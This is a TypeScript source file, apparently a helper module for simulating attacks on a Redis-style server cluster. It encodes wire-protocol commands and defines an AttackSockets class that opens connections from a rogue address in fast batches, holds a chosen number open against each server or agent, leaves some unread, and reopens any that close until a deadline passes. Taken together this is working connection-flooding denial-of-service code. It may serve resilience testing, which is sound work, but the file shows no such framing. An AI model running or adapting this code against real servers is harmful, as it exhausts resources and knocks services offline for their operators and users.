import { createConnection, type Socket } from 'node:net'
import { setTimeout as pause } from 'node:timers/promises'

/** Whom an attack is against, from which address, and for how long. */
export interface AttackTarget {
  /** The servers, the master first. */
  readonly servers: readonly string[]
  /** The host names of agents that are known there. */
  readonly agents: readonly string[]
  /** The rogue host's own address. */
  readonly from: string
  readonly ms: number
}

/** What an attacker opens in one go, and between two goes, in milliseconds: what a plain host can do. */
const CONNECT_BATCH_SIZE = 500
const CONNECT_INTERVAL_MS = 20

/** A command as it goes over the wire. */
export function encodeCommand(...args: readonly string[]): string {
  return `*${args.length}\r\n${args.map((arg) => `$${Buffer.byteLength(arg)}\r\n${arg}\r\n`).join('')}`
}

/** The sockets of one attack. Whatever ends one of them is what the attack is for, and no error. */
export class AttackSockets {
  private readonly all = new Set<Socket>()
  private readonly ready = new Set<Socket>()
  private readonly target: AttackTarget
  private readonly deadline: number
  /** How many were opened, and how many of those the other side has ended. */
  opened = 0
  ended = 0

  constructor(target: AttackTarget) {
    this.target = target
    this.deadline = performance.now() + target.ms
  }

  get isExpired(): boolean {
    return performance.now() >= this.deadline
  }

  /** @param read whether what is answered is read, and thrown away */
  open(host: string, port: number, read: boolean, onReady: (socket: Socket) => void): void {
    const socket = createConnection({ host, port, localAddress: this.target.from })
    this.opened += 1
    this.all.add(socket)
    if (read) socket.resume()
    else socket.pause()
    socket.on('error', () => {})
    socket.once('close', () => {
      this.ready.delete(socket)
      if (this.all.delete(socket)) this.ended += 1
    })
    socket.once('connect', () => {
      onReady(socket)
      this.ready.add(socket)
    })
  }

  /** Holds so many connections to each of these until the time is over: one that is ended is reopened. */
  async hold(
    endpoints: readonly { readonly host: string; readonly port: number }[],
    count: number,
    read: boolean,
    onReady: (socket: Socket) => void = () => {},
  ): Promise<void> {
    while (!this.isExpired) {
      let budget = CONNECT_BATCH_SIZE
      const wanted = count * endpoints.length
      while (budget > 0 && this.all.size < wanted) {
        const { host, port } = endpoints[this.opened % endpoints.length]!
        this.open(host, port, read, onReady)
        budget -= 1
      }
      await pause(CONNECT_INTERVAL_MS)
    }
  }

  /** Those that are open, and on which the first was said. */
  get connected(): Iterable<Socket> {
    return this.ready
  }

  close(): void {
    const all = [...this.all]
    this.all.clear()
    this.ready.clear()
    for (const socket of all) socket.destroy()
  }
}
